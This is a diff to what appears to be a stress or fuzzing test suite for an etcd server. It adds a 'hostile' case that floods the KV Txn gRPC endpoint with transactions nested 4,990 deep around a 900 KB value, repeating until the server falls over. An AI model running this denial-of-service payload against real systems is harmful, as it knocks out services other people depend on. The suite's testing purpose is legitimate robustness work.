@@ -93,3 +93,17 @@ def unread_lists(target):
     begin, end = EVERYTHING
     payload = txn(field(1, field(1, begin) + field(2, end))) * 128
     target.send(target.connect(OPEN), calls(b"/etcdserverpb.KV/Txn", payload, range(1, 8, 2)))
+
+
+@hostile
+def deep_transactions(target):
+    "Transactions that are nested 4,990 times around a value of 900 KB."
+    value = txn(field(2, field(1, b"k") + field(2, b"v" * 900_000)))
+    head = b""
+    for tag in [b"\x22", b"\x12"] * 4990:
+        head = tag + varint(len(head) + len(value)) + head
+    body = message(head + value)
+    call = frame(HEADERS, END_HEADERS, 1, request(b"/etcdserverpb.KV/Txn")) + b"".join(
+        frame(DATA, 0, 1, body[at:at + 16000]) for at in range(0, len(body), 16000))
+    while not target.over():
+        target.connect(OPEN, call)
